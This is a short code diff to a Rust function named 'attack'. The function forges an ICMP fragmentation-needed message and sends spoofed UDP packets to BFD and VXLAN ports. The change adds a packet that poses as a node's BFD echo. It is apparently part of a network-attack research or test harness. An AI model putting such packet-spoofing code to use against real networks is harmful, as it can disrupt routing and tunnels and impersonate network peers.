@@ -71,7 +71,10 @@ fn attack(edges: &[Edge; 2]) -> Result<()> {
         let forger = Forger::new(&edge.host)?;
         forger.send_to(&fragmentation_needed(edge, side)?, edge.router_address)?;
         for &source in inner.iter().chain([&edge.host_address]) {
-            for (&target, port) in targets.iter().flat_map(|target| [3784, 4789].map(|port| (target, port))) {
+            let node = side.node(0);
+            let aims = targets.iter().flat_map(|target| [3784, 4789].map(|port| (target, port)));
+            // The last poses as that node's echo.
+            for (&target, port) in aims.chain([(&node, 3785)]) {
                 let (from, to) = (SocketAddrV4::new(source, 49_152), SocketAddrV4::new(target, port));
                 forger.send(&udp_packet_with_ttl(from, to, u8::MAX, &PAYLOAD)?)?;
             }
